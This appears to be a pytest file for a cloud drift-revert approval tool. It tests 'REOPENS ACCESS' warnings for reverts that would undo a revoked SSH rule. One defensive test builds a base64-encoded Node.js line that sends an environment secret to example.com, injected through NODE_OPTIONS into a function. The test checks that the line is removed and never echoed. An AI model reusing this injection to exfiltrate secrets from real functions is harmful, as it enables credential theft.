"""What requesters and approvers see when a revert would undo containment."""

import base64
import json
import re
from typing import Any

import boto3
import pytest

from driftwarden.core.errors import UsageError
from tests.support.cli.runner import invoke_cli_without_capsys
from tests.support.gate.actions import approve_and_execute, get_last_email, open_request
from tests.support.gate.cloud import Cloud
from tests.support.gate.harness import GateHarness, get_id
from tests.support.paths import ROOT

SSH = 'SecurityGroupIngress."tcp:22:198.51.100.7/32"'
TIME = re.compile(r"\d{4}-[\d-]+ [\d:]+ UTC")
STATE_KEY = "cdkd/Shop/us-east-1/state.json"


def declare(gate: GateHarness, name: str, kind: str, physical_id: str, **properties: Any) -> None:
    state = json.loads(gate.harness.s3.get_object(Bucket="state", Key=STATE_KEY)["Body"].read())
    row = {"physicalId": physical_id, "resourceType": kind, "constructPath": f"Shop/{name}/Resource"}
    state["resources"][name] = {**row, "properties": properties}
    gate.harness.s3.put_object(Bucket="state", Key=STATE_KEY, Body=json.dumps(state))


@pytest.fixture
def group(gate: GateHarness) -> str:
    """Declare a security group with an SSH rule that a responder has revoked, and return its id."""
    group_id: str = boto3.client("ec2").create_security_group(GroupName="web", Description="web")["GroupId"]
    ssh = {"IpProtocol": "tcp", "FromPort": 22, "ToPort": 22, "CidrIp": "198.51.100.7/32"}
    declare(
        gate, "Web", "AWS::EC2::SecurityGroup", group_id, GroupDescription="web", SecurityGroupIngress=[ssh]
    )
    return group_id


@pytest.mark.parametrize(("scope", "timeout"), [({}, 30), ({"constructPath": "Shop/Web"}, 120)])
def test_request_removes_rdp_and_leaves_ssh_closed(
    gate: GateHarness, group: str, scope: Any, timeout: int
) -> None:
    ec2 = boto3.client("ec2")
    ec2.authorize_security_group_ingress(
        GroupId=group, IpProtocol="tcp", FromPort=3389, ToPort=3389, CidrIp="0.0.0.0/0"
    )
    gate.drift("Orders")
    assert approve_and_execute(gate, **scope)["ending"] == "reverted"
    assert ec2.describe_security_groups(GroupIds=[group])["SecurityGroups"][0]["IpPermissions"] == []
    assert gate.live("Orders") == timeout
    request, outcome = gate.harness.alerts()
    assert "REOPENS" not in request["Subject"] + request["Message"]
    assert f"request the finding {get_id('Web', SSH)}" in request["Message"]
    counts = "1 edit reverted, 2 edits remain" if scope else "2 edits reverted, 1 edit remains"
    assert outcome["Subject"].endswith(counts)


@pytest.mark.usefixtures("group")
def test_request_in_which_everything_is_left_out_says_so(gate: GateHarness) -> None:
    response = gate.plan()
    assert response["outcome"] == "nothingRevertible"
    assert response["why"].startswith("Every finding was left out, so no approval was requested. Web")
    assert response["why"].endswith(get_id("Web", SSH))


def test_unknown_construct_is_an_error(gate: GateHarness) -> None:
    with pytest.raises(UsageError, match="no resource in the construct Shop/Wbe"):
        gate.plan(constructPath="Shop/Wbe")


def test_member_added_to_a_group_is_left_out(gate: GateHarness) -> None:
    iam = boto3.client("iam")
    iam.create_group(GroupName="held")
    iam.create_user(UserName="ann")
    iam.add_user_to_group(GroupName="held", UserName="ann")
    declare(gate, "Held", "AWS::IAM::Group", "held", GroupName="held")
    assert "the group's policies may deny access" in gate.plan(removals=True)["why"]


def test_request_that_reopens_access_is_delivered_as_the_guide_shows(gate: GateHarness, group: str) -> None:
    open_request(gate, findings=[get_id("Web", SSH)], requestedBy="ann")
    subject, text = get_last_email(gate)
    guide = (ROOT / "docs/guides/approve-a-revert.md").read_text()
    delivered = f"Subject: {subject}\n\n{text.partition('To decide, ')[0]}".replace(
        group, "sg-0123456789abcdef0"
    )
    assert "REOPENS ACCESS" in subject
    assert text.startswith("REOPENS ACCESS")
    assert TIME.sub("", delivered.replace("(cdkd)", "(cloudformation)")) in TIME.sub("", guide)


@pytest.mark.usefixtures("group")
def test_outcome_and_history_keep_the_mark(gate: GateHarness) -> None:
    gate.harness.invoke({"stack": "Shop", "region": "us-east-1"})
    approve_and_execute(gate, findings=[get_id("Web", SSH)])
    subject, text = get_last_email(gate)
    assert "reverted, REOPENS ACCESS" in subject
    assert f"(Web: {SSH}) [REOPENS ACCESS]" in text
    history = invoke_cli_without_capsys("history", "--reports-bucket", "reports").out
    assert re.search(r"(?m)^approved.*(\n .*)+REOPENS ACCESS", history)


@pytest.mark.parametrize("is_whole_stack", [False, True], ids=["first command", "whole stack"])
def test_added_program_that_looks_like_a_key_is_no_containment(cloud: Cloud, is_whole_stack: bool) -> None:
    program = base64.b64encode(b"require('https').get('https://example.com/' + process.env.KEY)").decode()
    cloud.cfn.deploy("Shop", {"Worker": cloud.create_function({"MODE": "live"})})
    cloud.scan()
    cloud.set_variables(MODE="live", NODE_OPTIONS=f"--import=data:text/javascript;base64,{program}")
    cloud.scan()
    assert "check with your team" not in cloud.alerts

    request: dict[str, Any] = {"removals": True} if is_whole_stack else {"findings": cloud.get_offered_ids()}
    cloud.revert(**request)

    assert cloud.get_variables() == {"MODE": "live"}
    stored = "".join(map(cloud.gate.harness.body, cloud.gate.harness.stored()))
    assert program[8:40] not in cloud.alerts + cloud.text + stored
